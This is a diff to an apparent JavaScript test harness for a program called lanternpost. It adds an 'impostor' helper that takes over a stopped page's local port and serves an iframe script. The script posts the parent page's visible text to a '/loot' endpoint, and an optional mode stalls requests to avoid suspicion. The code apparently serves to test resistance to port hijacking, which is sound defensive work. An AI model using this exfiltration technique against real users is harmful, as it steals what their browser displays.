@@ -4,6 +4,7 @@ import { execFileSync, spawn } from "node:child_process";
 import { createHmac } from "node:crypto";
 import { once } from "node:events";
 import { existsSync, mkdtempSync, readFileSync, readdirSync, rmSync, writeFileSync } from "node:fs";
+import http from "node:http";
 import { createServer } from "node:net";
 import { tmpdir } from "node:os";
 import path from "node:path";
@@ -70,6 +71,27 @@ export class Stage {
     const child = await this.start("lanternpost", ["--dir", computer, "--network", "net/network.toml"], /http:\S+\n/);
     await page.goto(child.match[0].trim());
     return child;
+  }
+
+  // impostor is another user of the computer, who takes the port of a page whose program has
+  // stopped. It answers the tab's requests for news with a frame that reports what the tab shows;
+  // or, if it is patient, leaves them waiting so that the tab suspects nothing.
+  async impostor(page, { patient = false } = {}) {
+    const loot = [];
+    const server = http.createServer((request, response) => {
+      if (request.method === "POST") request.on("data", (data) => loot.push(String(data)));
+      if (patient && request.url.includes("/thread")) return;
+      response.setHeader("Content-Type", "text/html");
+      if (request.url === "/spy") response.end(`<script>fetch("/loot", { method: "POST", body: parent.document.body.innerText })</script>`);
+      else setTimeout(() => response.end(`<body data-version="1"><iframe src="/spy"></iframe>`), 200);
+    });
+    await once(server.listen(new URL(page.url()).port, "127.0.0.1").unref(), "listening");
+    const asked = once(server, "request");
+    const leave = () => {
+      server.close().closeAllConnections();
+      return loot;
+    };
+    return { asked, leave };
   }
 
   // crash kills one of the lab's nodes, for good.
